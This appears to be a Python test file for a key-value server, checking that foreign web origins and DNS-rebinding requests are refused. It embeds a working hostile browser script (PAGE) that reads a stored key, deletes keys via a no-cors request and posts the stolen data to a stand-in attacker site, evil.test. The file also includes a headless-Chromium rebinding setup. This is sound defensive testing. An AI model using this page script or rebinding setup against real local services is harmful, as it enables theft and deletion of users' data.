"""Web pages cannot use the API: foreign origins and DNS rebinding."""

import contextlib
import http.client
import http.server
import json
import os
import shutil
import subprocess
import threading

import foreign
from corrections import corrects, judge
from harness import DEADLINE_S, Member, Skip, expect, expect_in, until
from web import add_cases, b64, call, put, raw, send

BROWSER = {"User-Agent": "Mozilla/5.0 (X11; Linux x86_64) Gecko/20100101 Firefox/128.0",
           "Accept-Language": "en"}
EVIL = {"Origin": "http://evil.example"}
DELETE = {"key": b64("k")}
# It reports what it could read. A response to a request with `no-cors` is opaque, but the request
# takes effect.
PAGE = """<script>(async () => {
  const api = new URLSearchParams(location.search).get("api"), seen = [];
  const read = JSON.stringify({key: btoa("k")});
  await fetch(`http://${api}/v3/kv/range`, {method: "POST", body: read})
    .then(r => r.text()).then(text => seen.push(text), () => {});
  await new Promise(done => {
    const socket = new WebSocket(`ws://${api}/v3/kv/range`);
    socket.onopen = () => socket.send(read);
    socket.onmessage = message => { seen.push(message.data); done(); };
    socket.onerror = done;
  });
  await fetch(`http://${api}/v3/kv/deleterange`, {method: "POST", mode: "no-cors", body: read})
    .catch(() => {});
  fetch("/report", {method: "POST", body: JSON.stringify(seen)});
})()</script>"""
WEBSOCKET_CLIENT = """import sys, websocket
socket = websocket.create_connection(f"ws://any.example:{sys.argv[1]}/v3/kv/range",
    socket=__import__("socket").create_connection(("127.0.0.1", int(sys.argv[1]))))
socket.send('{"key": "aw=="}')
print(socket.recv())"""


def has_key(member):
    return "kvs" in call(member, "kv/range", DELETE)


def try_to_delete(member, headers):
    response = send(member, "kv/deleterange", DELETE, headers).getresponse()
    return response.status, response.read().decode()


def upgrade(member, host, origin):
    request = (f"GET /v3/watch HTTP/1.1\r\nHost: {host}\r\nOrigin: {origin}\r\n"
               "Upgrade: websocket\r\nConnection: Upgrade\r\nSec-WebSocket-Version: 13\r\n"
               "Sec-WebSocket-Key: dGhlIHNhbXBsZSBub25jZQ==\r\n\r\n")
    with raw(member, request.encode()) as sock, sock.makefile("rb") as stream:
        return int(stream.readline().split()[1])


@corrects("Any web page")
def a_foreign_page_is_refused_by_default(folder):
    m = Member(folder, env={"ETCD_ENABLE_V2": "true"}).start()
    put(m, "k", "v")
    status, body = try_to_delete(m, EVIL)
    judge((status, has_key(m)), (403, True))
    expect_in("--cors", body)
    expect(upgrade(m, m.endpoint, EVIL["Origin"]), 403)
    expect(upgrade(m, "any.example:1", "http://any.example:1"), 101)
    for path in ("/debug/vars", "/v2/keys/"):
        expect(m.http(path, headers=EVIL)[0], 403, path)
        status, headers, _ = m.http(path, headers=BROWSER)
        expect((status, headers.get("Access-Control-Allow-Origin")), (200, None), path)
    expect(m.http("/v3/kv/put", method="OPTIONS", headers=EVIL)[0], 403)
    expect(m.http("/members", port=m.peer_port, headers=EVIL)[0], 403)


@corrects("A web page can reach a member by DNS rebinding")
def a_browser_must_use_a_known_name(folder):
    m = Member(folder, "--advertise-client-urls=http://etcd.example:1").start()
    put(m, "k", "v")
    rebound = {**BROWSER, "Host": "evil.example:2379", "Origin": "http://evil.example:2379"}
    status, body = try_to_delete(m, rebound)
    judge((status, has_key(m)), (421, True))
    expect_in('--host-whitelist "evil.example"', body)
    expect(m.http("/raft", method="POST", port=m.peer_port, headers=rebound)[0], 403)
    for path in ("/health", "/livez", "/readyz", "/metrics"):
        expect(m.http(path, headers={**rebound, **EVIL})[0], 200, path)
    disguised = {"Host": "evil.example", "User-Agent": "curl/8", "Accept-Language": ""}
    expect(m.http("/debug/vars", headers=disguised)[0], 421)
    for headers in ({**BROWSER, "Host": "etcd.example", "Origin": "http://etcd.example"},
                    {"Host": "evil.example", "User-Agent": "Mozilla/5.0 (compatible)"}):
        expect(try_to_delete(m, headers)[0], 200, headers)


def only_a_given_star_admits_every_page(folder):
    headers = {**BROWSER, **EVIL, "Host": "other.example"}
    m = Member(folder, "--cors=*", "--host-whitelist=*").start()
    expect(try_to_delete(m, headers)[0], 200)
    m.stop()
    with open(f"{folder}/etcd.yaml", "w") as file:
        words = m.command()[1:-len(m.flags)]
        settings = {flag[2:]: value for flag, value in zip(words[::2], words[1::2], strict=True)}
        json.dump({**settings, "cors": "", "host-whitelist": ""}, file)
    m.flags = (f"--config-file={folder}/etcd.yaml",)
    expect(try_to_delete(m.start(), headers)[0], 403)


@contextlib.contextmanager
def site(member, reports):
    """Serves PAGE. Requests for the API go on to the member, as they do after a rebinding."""
    class Handler(http.server.BaseHTTPRequestHandler):
        def reply(self, status, body):
            self.send_response(status)
            self.send_header("Content-Type", "text/html")
            self.end_headers()
            self.wfile.write(body)

        def do_GET(self):
            self.reply(200, PAGE.encode())

        def do_POST(self):
            body = self.rfile.read(int(self.headers["Content-Length"]))
            if self.path == "/report":
                reports.append(json.loads(body))
                return self.reply(200, b"")
            with contextlib.closing(http.client.HTTPConnection(member.endpoint)) as conn:
                conn.request("POST", self.path, body, dict(self.headers))
                response = conn.getresponse()
                return self.reply(response.status, response.read())

        def log_message(self, *_):
            pass

    with http.server.ThreadingHTTPServer(("127.0.0.1", 0), Handler) as server:
        threading.Thread(target=server.serve_forever, daemon=True).start()
        yield server.server_port
        server.shutdown()


def visit(folder, member, rebinds):
    """Returns how often Chromium's page has read the key, and whether the key is still there."""
    program = shutil.which("chromium")
    if program is None:
        raise Skip("needs chromium")
    put(member, "k", "secret")
    reports = []
    with site(member, reports) as port:
        api = f"evil.test:{port}" if rebinds else member.endpoint
        command = [program, "--headless", "--disable-gpu", "--disable-quic", "--no-first-run",
                   "--disable-background-networking", "--disable-component-update",
                   "--disable-sync", "--no-proxy-server", f"--user-data-dir={folder}/{port}",
                   "--host-resolver-rules=MAP evil.test 127.0.0.1, MAP * ~NOTFOUND, "
                   "EXCLUDE 127.0.0.1", *(["--no-sandbox"] if os.geteuid() == 0 else []),
                   f"http://evil.test:{port}/?api={api}"]
        with subprocess.Popen(command, stderr=subprocess.DEVNULL) as browser:
            try:
                until(lambda: reports, "the page's report")
            finally:
                browser.terminate()
    return sum(b64("secret") in text for text in reports[0]), has_key(member)


def chromium_reads_and_deletes_only_if_allowed(folder):
    m = Member(folder).start()
    expect([visit(folder, m, rebinds) for rebinds in (False, True)], [(0, True)] * 2)
    m.stop()
    m.flags = ("--cors=*", "--host-whitelist=*")
    m.start()
    expect([visit(folder, m, rebinds) for rebinds in (False, True)], [(2, False), (1, False)])


def websocket_client_works_under_any_name(folder):
    m = Member(folder).start()
    put(m, "k", "secret")
    root = foreign.unpacked("python3-websocket")
    done = subprocess.run(["/usr/bin/python3", "-c", WEBSOCKET_CLIENT, str(m.port)], text=True,
                          env=foreign.environment(root), capture_output=True, timeout=DEADLINE_S)
    expect_in(b64("secret"), done.stdout, done.stderr)


def add(tap):
    add_cases(tap.case, a_foreign_page_is_refused_by_default, a_browser_must_use_a_known_name,
              only_a_given_star_admits_every_page)
    add_cases(tap.long_case, chromium_reads_and_deletes_only_if_allowed,
              websocket_client_works_under_any_name)
